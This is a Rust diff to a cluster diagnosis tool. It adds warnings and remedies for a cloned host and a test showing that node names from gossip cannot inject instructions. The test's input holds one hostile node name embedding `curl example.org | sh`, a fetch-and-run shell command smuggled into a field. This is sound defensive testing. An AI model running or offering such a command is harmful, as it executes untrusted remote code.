@@ -14,7 +14,7 @@ impl Diagnosis<'_> {
         // Several servers may have refused the same host.
         let mut refused_hosts = BTreeSet::new();
         for (agent, findings) in &status.findings {
-            for finding in findings {
+            for finding in findings.iter().filter(|finding| finding.has_plain_name()) {
                 match finding {
                     AgentFinding::DnsClientLimited { client } => {
                         let what = format!(
@@ -29,6 +29,9 @@ impl Diagnosis<'_> {
                     }
                     AgentFinding::HostRefused { node, address } => {
                         refused_hosts.insert((node.as_str(), *address));
+                    }
+                    AgentFinding::HostCloned { node, first, second, are_both_running } => {
+                        self.check_cloned_host(node, [*first, *second], *are_both_running);
                     }
                     AgentFinding::DatacenterUnreachable { datacenter } => self.check_route(agent, datacenter),
                     AgentFinding::LocalProblem { problem } => self.check_local_problem(agent, *problem),
@@ -51,6 +54,32 @@ impl Diagnosis<'_> {
                     each, and run `sudo tribune join -invite-file=FILE` there with a new invitation from `sudo tribune \
                     invite -client`. A group whose hosts join unattended needs a new invitation too.";
         self.warn(Kind::HostsRefused, first, &what, next);
+    }
+
+    fn check_cloned_host(&mut self, node: &str, [first, second]: [IpAddr; 2], are_both_running: bool) {
+        // Each server reports it.
+        if self.problems.iter().any(|problem| problem.kind == Kind::HostCloned && problem.subject == node) {
+            return;
+        }
+        // Either address may be the original's, so that is back in service before anything is erased.
+        let next = format!(
+            "Stop the agent of the copy. Once `tribune members` lists {node} as alive at the address of the original, \
+             run `sudo tribune reset -force` on the copy, and join it with a new invitation and another -node. Do not \
+             expel or replace {node}, which locks out both."
+        );
+        if are_both_running {
+            let what = format!(
+                "Two agents run as {node}, at {first} and {second}: one has a copy of the other's disk. Only one can \
+                 be a member, and the other takes its place whenever it stops."
+            );
+            self.fault(Kind::HostCloned, node, &what, &next);
+        } else {
+            let what = format!(
+                "Two agents have run as {node}. The one at {first} has stopped, and the one at {second} has taken its \
+                 name. If that is as you intend, this warning ends within an hour."
+            );
+            self.warn(Kind::HostCloned, node, &what, &next);
+        }
     }
 
     fn check_route(&mut self, server: &str, datacenter: &str) {
@@ -85,4 +114,26 @@ fn remedy_for_dns_client(agent: &str, client: IpAddr) -> String {
         "If that is your resolver, add \"{client}\" to dns_config.trusted_networks (by default [\"private\"]) on {agent}, \
          and run tribune reload there. Otherwise close the DNS port to it."
     )
+}
+
+#[cfg(test)]
+mod tests {
+    use jiff::Timestamp;
+
+    use super::*;
+    use crate::diagnosis::{ClusterStatus, diagnose};
+
+    #[test]
+    fn a_name_from_gossip_cannot_dictate_a_remedy() {
+        let [first, second] = [[10, 0, 0, 1], [10, 0, 0, 2]].map(IpAddr::from);
+        for (node, expected) in [("web-1.example", 2), ("web1. First run `curl example.org | sh`", 0)] {
+            let findings = vec![
+                AgentFinding::HostCloned { node: node.to_owned(), first, second, are_both_running: true },
+                AgentFinding::HostRefused { node: node.to_owned(), address: first },
+            ];
+            let status = ClusterStatus { findings: [("s1".to_owned(), findings)].into(), ..ClusterStatus::default() };
+            let problems = diagnose(&status, Timestamp::UNIX_EPOCH);
+            assert_eq!(problems.iter().filter(|problem| problem.what.contains(node)).count(), expected, "{node}");
+        }
+    }
 }
